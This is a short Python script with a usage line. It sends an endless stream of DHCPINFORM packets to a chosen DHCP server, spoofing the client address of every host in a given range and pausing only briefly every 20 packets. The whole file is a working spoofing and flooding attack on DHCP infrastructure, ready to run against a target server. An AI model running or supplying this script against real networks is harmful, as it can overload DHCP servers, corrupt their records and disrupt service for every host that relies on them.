"""Sends DHCPINFORMs in the name of absent hosts, until it is ended.

Usage: informs.py SERVER FIRST LAST
"""

import ipaddress
import itertools
import socket
import sys
import time

from dhcp_codec import COOKIE, INFORM, header, tagged

server, first, last = sys.argv[1:]
hosts = range(int(ipaddress.ip_address(first)), int(ipaddress.ip_address(last)) + 1)
sender = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
for number, host in enumerate(itertools.cycle(hosts)):
    message = header(number, bytes([2, 0]) + number.to_bytes(4), ciaddr=str(ipaddress.ip_address(host)), hops=0)
    sender.sendto((message + COOKIE + tagged(53, [INFORM]) + b"\xff").ljust(300, b"\0"), (server, 67))
    if number % 20 == 0:
        time.sleep(0.001)
